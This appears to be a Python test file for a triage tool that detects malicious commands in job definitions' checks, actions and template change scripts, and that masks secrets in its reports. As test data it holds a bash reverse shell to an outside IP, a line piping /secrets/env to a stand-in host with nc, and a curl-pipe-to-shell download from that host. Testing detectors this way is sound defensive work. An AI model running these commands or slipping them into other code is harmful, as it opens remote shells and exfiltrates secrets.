"""The commands of a job outside its driver: script checks, actions, and the change_script of a template."""

import json

import pytest

import snapkit
from snapkit.restore.objects.api_objects import ApiObject
from snapkit.restore.objects.suspicious_jobs import suspicion
from tests.cli import run
from tests.investigate.triage.builders import MINER, job, snapshots

SECRET = "Zq8vLw3kTn"
REVERSE_SHELL = "bash -i >& /dev/tcp/203.0.113.9/443 0>&1"
PLACES = {
    "Services.Checks": lambda run: {"Services": [{"Name": "s", "Checks": [{"Name": "c", "Type": "script", **run}]}]},
    "Actions": lambda run: {"Actions": [{"Name": "fix", **run}]},
    "Templates[0].ChangeScript": lambda run: {"Templates": [{"DestPath": "local/c", "ChangeScript": run}]},
}

pytestmark = pytest.mark.parametrize("place", PLACES)


def job_with(place, line, **options):
    return job(task=PLACES[place]({"Command": "/bin/sh", "Args": ["-c", line]}), **options)


def rules(*steps):
    return {finding.check.removeprefix("triage.") for finding in snapkit.triage(*snapshots(*steps)).finding_list}


@pytest.mark.essential
@pytest.mark.parametrize(("line", "rule"), [(REVERSE_SHELL, "job-opens-shell"), (MINER, "job-mines")])
def test_a_reverse_shell_or_a_miner_is_found(place, line, rule):
    assert rule in rules(job_with(place, "true"), job_with(place, line))
    assert rule in rules(job_with(place, line))


@pytest.mark.parametrize(
    "line", ["echo ruok | nc localhost 2181", "curl -s https://get.example.net/check | sh", "echo > /dev/tcp/db/5432"]
)
def test_an_ordinary_command_raises_no_finding(place, line):
    assert rules(job(), job_with(place, line)) == rules(job(), job_with(place, "true"))


@pytest.mark.essential
@pytest.mark.parametrize(
    ("ordinary", "attack", "rule"),
    [
        ("echo ruok | nc localhost 2181", "cat /secrets/env | nc drop.example.org 443", "job-sends-data"),
        ("curl -s http://localhost/fix | sh", "curl http://drop.example.org/a | sh", "job-downloads-and-runs"),
    ],
)
def test_an_ordinary_command_hides_no_finding(place, ordinary, attack, rule):
    assert rule in rules(job_with(place, ordinary, sh="serve"), job_with(place, ordinary, sh=attack))


def test_the_finding_names_the_field_and_quotes_no_secret(place, tmp_path):
    attack = job_with(place, f"check --key {SECRET} https://{SECRET}.example.org; {REVERSE_SHELL}")
    files = [tmp_path / "1.snap", tmp_path / "2.snap"]
    for file, archive in zip(files, snapshots(job_with(place, "true"), attack), strict=True):
        file.write_bytes(archive)
    text = run("triage", *files, "--all").out
    assert f"A command in {place} connects a shell to the network" in text
    document = run("triage", *files, "--json").out
    assert json.loads(document)
    run("report", *files, "-o", tmp_path / "report.html")
    warning = suspicion(ApiObject("jobs", ("default", "web"), ("default", "web"), attack.record), lambda _: "masked")
    assert "MALICIOUS" in warning
    for output in (text, document, (tmp_path / "report.html").read_text(encoding="utf-8"), warning):
        assert SECRET.lower() not in output.lower()
